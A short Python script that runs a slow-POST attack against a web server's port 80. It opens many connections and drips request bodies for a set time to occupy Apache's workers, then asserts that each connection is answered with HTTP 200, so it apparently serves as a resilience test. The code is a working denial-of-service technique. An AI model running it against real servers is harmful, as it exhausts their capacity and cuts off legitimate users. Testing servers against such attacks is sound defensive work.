"""uploads.py ADDRESS COUNT SECONDS: slow uploads that occupy Apache's workers. Each must be answered."""
import socket, sys, time

address, count, seconds = sys.argv[1], int(sys.argv[2]), int(sys.argv[3])
FIRST, PIECE = b"x" * 20000, b"x" * 1000
length = len(FIRST) + seconds * len(PIECE)
head = f"POST /index.html HTTP/1.1\r\nHost: {address}\r\nContent-Length: {length}\r\n\r\n"
connections = [socket.create_connection((address, 80), 60) for _ in range(count)]
for connection in connections:
    connection.sendall(head.encode() + FIRST)
for _ in range(seconds):
    time.sleep(1)
    for connection in connections:
        connection.sendall(PIECE)
for connection in connections:
    with connection:
        answer = connection.recv(100)
    assert answer.startswith(b"HTTP/1.1 200"), answer
